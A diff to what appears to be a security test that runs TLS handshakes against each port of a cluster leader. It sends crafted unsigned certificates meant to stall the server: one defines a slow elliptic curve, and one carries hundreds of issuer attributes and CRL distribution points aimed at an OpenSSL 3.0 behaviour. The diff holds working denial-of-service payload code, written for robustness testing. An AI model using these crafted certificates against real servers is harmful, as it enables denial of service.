@@ -1,30 +1,53 @@
+import { generateKeyPairSync } from 'node:crypto'
 import { once } from 'node:events'
-import { connect, createSecureContext } from 'node:tls'
+import { connect, createSecureContext, type SecureContext } from 'node:tls'
+import { toPem } from '../../../src/tls/certificate-signatures.js'
 import { CredentialFiles } from '../../../src/tls/credential-files.js'
 import type { Attack } from '../attack.js'
 import { openSocket } from '../raw-http2.js'
-import { der, hex, sequence, toPem, unsignedCertificate } from '../raw-tls.js'
+import { der, hex, sequence, unsignedCertificate } from '../raw-tls.js'
 
 const CERTIFICATES = 4
+const ISSUER_ATTRIBUTES = 385
+const DISTRIBUTION_POINTS = 450
 /** 15 × 2^654 + 1. A square root modulo such a prime takes very long, and a compressed point needs one. */
 const PRIME = hex(((15n << 654n) + 1n).toString(16).padStart(166, '0'))
 const POINT = hex(`02${'07'.padStart(2 * PRIME.length, '0')}`)
 
 export const attack: Attack = {
-  summary: `one handshake at each port of the leader, with ${CERTIFICATES} unsigned certificates that define a slow curve`,
+  summary:
+    'handshakes at each port of the leader, with unsigned certificates that define a slow curve, or have slow extensions',
   isSecure: true,
   run: async (cluster) => {
-    // This client only needs some key for its first certificate.
-    const { cert, key } = new CredentialFiles(cluster.tls!).current()
-    const slow = toPem(unsignedCertificate(slowKey()))
-    const secureContext = createSecureContext({ cert: cert + slow.repeat(CERTIFICATES), key })
-    for (const addresses of [cluster.clientAddresses, cluster.adminAddresses, cluster.peerAddresses]) {
-      const socket = await openSocket(addresses[(await cluster.leader()).id - 1]!)
-      const tls = connect({ socket, secureContext, rejectUnauthorized: false }).resume()
-      await once(tls, 'close', { signal: AbortSignal.timeout(5_000) }).catch(() => tls.destroy())
-    }
+    for (const secureContext of [withSlowKeys(cluster.tls!), withSlowExtension()])
+      for (const addresses of [cluster.clientAddresses, cluster.adminAddresses, cluster.peerAddresses]) {
+        const socket = await openSocket(addresses[(await cluster.leader()).id - 1]!)
+        const tls = connect({ socket, secureContext, rejectUnauthorized: false }).resume()
+        await once(tls, 'close', { signal: AbortSignal.timeout(5_000) }).catch(() => tls.destroy())
+      }
     return {}
   },
+}
+
+function withSlowKeys(directory: string): SecureContext {
+  // This client only needs some key for its first certificate.
+  const { cert, key } = new CredentialFiles(directory).current()
+  const slow = toPem(unsignedCertificate(slowKey()))
+  return createSecureContext({ cert: `${cert}\n${slow.repeat(CERTIFICATES)}`, key })
+}
+
+/** OpenSSL 3.0 copies the name of the issuer for each CRL distribution point that is relative to it: RFC 5280, section 4.2.1.13. */
+function withSlowExtension(): SecureContext {
+  const { publicKey, privateKey } = generateKeyPairSync('ed25519')
+  const issuer = sequence(der(0x31, hex('300506012a0c00'.repeat(ISSUER_ATTRIBUTES))))
+  const points = sequence(
+    hex('0603551d1f'),
+    der(4, sequence(hex('3004a002a100'.repeat(DISTRIBUTION_POINTS)))),
+  )
+  const certificate = unsignedCertificate(publicKey.export({ type: 'spki', format: 'der' }), issuer, points)
+  const key = privateKey.export({ type: 'pkcs8', format: 'pem' })
+  // With the shortest hello, all of it fits into a handshake.
+  return createSecureContext({ cert: toPem(certificate), key, ecdhCurve: 'X25519' })
 }
 
 /** With the parameters of SEC 1, section C.2. */
